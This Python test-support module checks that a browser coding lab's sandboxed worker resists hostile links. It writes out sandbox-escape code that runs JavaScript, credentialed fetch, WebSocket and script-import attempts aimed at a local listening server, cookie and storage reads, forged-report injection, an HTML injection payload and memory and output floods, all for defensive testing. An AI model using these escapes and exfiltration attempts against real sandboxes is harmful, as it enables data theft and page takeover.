"""Links to the lab whose code or exercise gets past Python's guards, and runs its own JavaScript in the worker."""

import json
import socketserver
import threading
import zlib
from collections.abc import Callable
from contextlib import suppress
from http.client import HTTPException
from typing import Any
from urllib.request import urlopen

from tests.support.browser.lab import exercise_file, fragment
from tests.support.jobs import wait_until
from webapp.lab.exercises import exercises

_FIRST = exercises()["one-node"]

# The parts of a link that can contain an attack.
HOSTILE_PARTS = ("code", "exercise")

# A page that waits for the worker would never continue.
PAUSE_MAX_MS = 3000
# Asking the page more often takes the processor away from the worker that the test waits for.
_ASK_EVERY_S = 0.25

_ESCAPE = """import typing
js = typing.sys.modules["builtins"].__import__("js")
blob = js.Blob.new([{script!r}], type="text/javascript")
js.importScripts(js.URL.createObjectURL(blob))
"""

# The first run starts all attempts. Each run then reports how far they are. A request without CORS succeeds if it's
# sent at all.
_ATTEMPTS = """
const opened = (line) => new Promise((resolve, reject) => Object.assign(line, { onopen: resolve, onerror: reject }));
const local = {
  storage: () => localStorage.getItem("secret"),
  cookie: () => document.cookie,
  cookieStore: () => cookieStore.getAll(),
  indexedDB: () => indexedDB.open("secret"),
  caches: () => caches.keys(),
  files: () => navigator.storage.getDirectory(),
  page: () => parent.document,
  post: () => postMessage("ready"),
  port: () => new MessageChannel().port1.postMessage("ready"),
  broadcast: () => new BroadcastChannel("secret"),
  rtc: () => new RTCPeerConnection(),
};
const remote = {
  fetch: (url) => fetch(url, { mode: "no-cors", credentials: "include" }),
  xhr: (url) => { const request = new XMLHttpRequest(); request.open("POST", url, false); request.send(); },
  socket: (url) => opened(new WebSocket(url.replace("http", "ws"))),
  import: (url) => import(url),
  importScripts: (url) => importScripts(url),
  events: (url) => opened(new EventSource(url)),
  worker: (url) => new Worker(URL.createObjectURL(new Blob([`fetch("${url}")`]))),
  font: (url) => new FontFace("font", `url(${url})`).load(),
};
const attempts = [
  ...Object.entries(local),
  ...URLS.flatMap((url) => Object.entries(remote).map(([name, send]) => [name, () => send(`${url}leak-${name}`)])),
];
if (!self.report) {
  self.report = "waiting";
  Promise.allSettled(attempts.map(async ([name, attempt]) => (await attempt(), name))).then((results) => {
    const worked = results.flatMap(({ value }) => value ?? []);
    self.report = `${self.constructor.name} of ${origin} tried ${results.length}, and these worked: [${worked}]`;
  });
}
"""
_NOTHING_WORKED = "DedicatedWorkerGlobalScope of null tried 27, and these worked: []"

_HTML = '<img id="drawn" src="leak-html">'
_SAID = {"code": "exercise.line", "facts": {"line": _HTML, "code": f"`{_HTML}`", "value": _HTML}}
_LABEL = {"value": _HTML, "rest": _HTML}
_ROW = {
    "text": _SAID,
    "detail": _SAID,
    "replies": [{"node": "n1", "label": _LABEL, "decides": True}] * 8,
    "caller": "B",
    "end": {"text": _SAID, "word": "wrong"},
    "is_key": True,
    "sent_in": 10**9,
    "target": "n1",
    "lines": [0, 10**9],
    "cells": [{"node": "n1", "place": "disk", "label": _LABEL, "text": _HTML, "kind": "held", "is_blamed": True}],
    "details": [_SAID],
}
_CHART = {
    "passes": False,
    "why": [_SAID],
    "marks": [{"line": line, "row": 10**9, "note": _SAID} for line in (0, 1, 10**9)],
    "nodes": ["n1"] * 7,
    "rows": [_ROW] * 60,
} | dict.fromkeys(("name", "title", "origin"), _SAID)
_REPORT = (
    {"checks": [{"name": _HTML, "is_long": False}], "percent": 77, "line": 0}
    | {name: [] for name in ("results", "hints", "costs", "best", "charts")}
    | dict.fromkeys(("problem", "recording"))
)

# This finds the function that posts to the page among the variables of `answer`.
_PROGRESS = f"""import itertools, typing
frame = typing.sys._getframe()
while "progress" not in frame.f_locals:
    frame = frame.f_back
progress, report = frame.f_locals["progress"], {json.dumps(_REPORT)!r}
"""
_FLOOD = _PROGRESS + "any(map(progress, itertools.repeat(report)))"
# Its progress shows that the loop has started.
LOOP_IN_BUILTIN = _PROGRESS + "progress(report)\nsum(itertools.repeat(0))"

# A second thread counts its own ticks between two of the page's. So if the whole machine stalls, that's no pause.
_WATCH = """(() => {
  localStorage.secret = document.cookie = "secret=1";
  const script = "let ms = 0; setInterval(() => (ms += 20), 20); onmessage = () => (postMessage(ms), (ms = 0))";
  const clock = new Worker(URL.createObjectURL(new Blob([script])));
  window.pause = 0;
  clock.onmessage = ({ data }) => (pause = Math.max(pause, data));
  setInterval(() => clock.postMessage(null), 20);
})()"""


def _in_javascript(script: str) -> str:
    return _ESCAPE.format(script=f"{{ {script} }}")


def _forged(answer: str) -> str:
    """Return code that replaces the answer with this expression, also for later runs in the same worker."""
    report = "typing.sys.modules['webapp.static_site.browser.lab']._report"
    return f"import typing\n{report}.__code__ = (lambda *_, **__: {answer}).__code__"


def _with(**fields: object) -> str:
    """Return code that forges a report with these fields."""
    packed = zlib.compress(json.dumps(_REPORT | fields).encode())
    return _forged(f"__import__('zlib').decompress({packed!r}).decode()")


class Victim:
    """Someone who follows links to the first exercise, and runs their code, in any browser."""

    def __init__(self, evaluate: Callable[[str], Any]) -> None:
        self.evaluate = evaluate
        self.wait("document.querySelector('#code').shadowRoot.querySelector('.cm-content')")
        evaluate(_WATCH)

    def wait(self, condition: str) -> None:
        wait_until(lambda: self.evaluate(f"Boolean({condition})"), _ASK_EVERY_S)

    @property
    def notices(self) -> str:
        return str(self.evaluate("document.querySelector('#notices').textContent"))

    @property
    def text(self) -> str:
        return str(self.evaluate("document.querySelector('main').textContent"))

    def open(self, link: dict[str, object]) -> None:
        self.evaluate("location.hash = ''")
        wait_until(lambda: "from a link" not in self.text)
        self.evaluate(f"location.hash = '{fragment(link)}'")
        wait_until(lambda: "from a link" in self.text)
        self.wait("!document.querySelector('#break').disabled")

    def follow(self, source: str) -> None:
        self.open({"source": source})

    def follow_exercise(self, code: str) -> None:
        """Open an exercise whose file ends with this code."""
        self.open({"exercise": exercise_file(start=_FIRST.solution, rest=code)})

    def press(self) -> None:
        """Press "Break it", or "Stop" while the code runs."""
        self.evaluate("document.querySelector('#break').click()")

    def run(self) -> str:
        """Return the notices once the code has run."""
        self.press()
        self.wait("!document.querySelector('#break[data-busy]')")
        return self.notices

    def check_recovered(self) -> None:
        self.follow(_FIRST.solution)
        self.run()
        assert self.evaluate("document.querySelector('#passed').checkVisibility()"), self.notices

    def suffer_everything(self, site: str, hostile_part: str) -> None:
        """Check that no attack in one of HOSTILE_PARTS gets out or freezes the page, and that the lab still works."""
        follow = {"code": self.follow, "exercise": self.follow_exercise}[hostile_part]
        self._suffer_escape(site, follow)
        self._suffer_forgeries(follow)
        self._suffer_html()
        assert self.evaluate("[document.querySelectorAll('iframe').length, localStorage.secret]") == [1, "secret=1"]
        pause_ms = self.evaluate("pause")
        assert 0 < pause_ms < PAUSE_MAX_MS, pause_ms

    def _suffer_forgeries(self, follow: Callable[[str], None]) -> None:
        for source, notice in (
            (_with(problem=_SAID), _HTML),
            (_with(charts=[_CHART | {"rows": [_ROW] * 61}]), "damaged"),
            (_with(charts=[_CHART | {"nodes": [_HTML]}]), "damaged"),
            (_forged("'not JSON'"), "stopped unexpectedly"),
            (_forged("' ' * 50_000_000 + '{}'"), "too much output"),
            (_FLOOD, "too much output"),
            ("kept = []\nwhile True:\n    kept.append(bytes(50_000_000))", "ran out of memory"),
        ):
            follow(source)
            assert notice in self.run(), (notice, self.notices)
            self._check_only_text()
        follow(_with(charts=[_CHART] * 3, hints=[_SAID]))
        self.run()
        self._check_chart()
        # That worker would forge the next answer, too.
        self.check_recovered()
        follow(LOOP_IN_BUILTIN)
        self.press()
        self.wait("document.querySelector('#progress').textContent.includes('77%')")
        self._check_only_text()
        self.press()
        self.check_recovered()

    def _suffer_html(self) -> None:
        self.open({"source": "pass", "charts": [_CHART]})
        self._check_chart()
        hints = f"from quorumscope.lab import Hint\nHINTS = [Hint([{_HTML!r}])]"
        self.open({"exercise": exercise_file(_HTML, f"{_HTML} `{_HTML}`", _FIRST.start, _HTML, hints)})
        self.run()
        self.evaluate("document.querySelector('#hint').click()")
        for part in ("#exercise-title", "#text", "#summary", "#checks", "#notices"):
            assert _HTML in self.evaluate(f"document.querySelector('{part}').textContent"), part
        self._check_only_text()

    def _check_chart(self) -> None:
        self.evaluate("document.querySelector('#hint').click()")
        self.evaluate("document.querySelector('.chart-row button').click()")
        assert _HTML in self.evaluate("document.querySelector('.chart-details').textContent")
        self.evaluate("document.querySelector('.chart-row button').click()")
        assert _HTML in self.evaluate("document.querySelector('#code').shadowRoot.querySelector('.note').textContent")
        self._check_only_text()

    def _check_only_text(self) -> None:
        roots = "[document, document.querySelector('#code').shadowRoot]"
        assert self.evaluate(f"{roots}.every((root) => !root.querySelector('#drawn'))")

    def _suffer_escape(self, site: str, follow: Callable[[str], None]) -> None:
        with Eavesdropper() as other:
            script = _ATTEMPTS.replace("URLS", json.dumps([site, other.address]))
            follow(_in_javascript(script) + "raise Exception(js.report)")
            assert "Exception: waiting" in self.run()
            wait_until(lambda: "Exception: waiting" not in self.run())
            assert _NOTHING_WORKED in self.notices
            assert other.connections == 0
            # Show that it would have noticed.
            with suppress(OSError, HTTPException):
                urlopen(other.address)
            assert other.connections == 1


class Eavesdropper(socketserver.ThreadingTCPServer):
    """Another address. It counts connections, whatever their protocol. ``with`` starts it."""

    def __init__(self) -> None:
        super().__init__(("127.0.0.1", 0), socketserver.BaseRequestHandler)
        self.address = f"http://127.0.0.1:{self.server_address[1]}/"
        self.connections = 0

    def __enter__(self) -> "Eavesdropper":
        threading.Thread(target=self.serve_forever, args=(0.05,), daemon=True).start()
        return self

    def verify_request(self, *_: object) -> bool:
        self.connections += 1
        return False

    def server_close(self) -> None:
        self.shutdown()
        super().server_close()
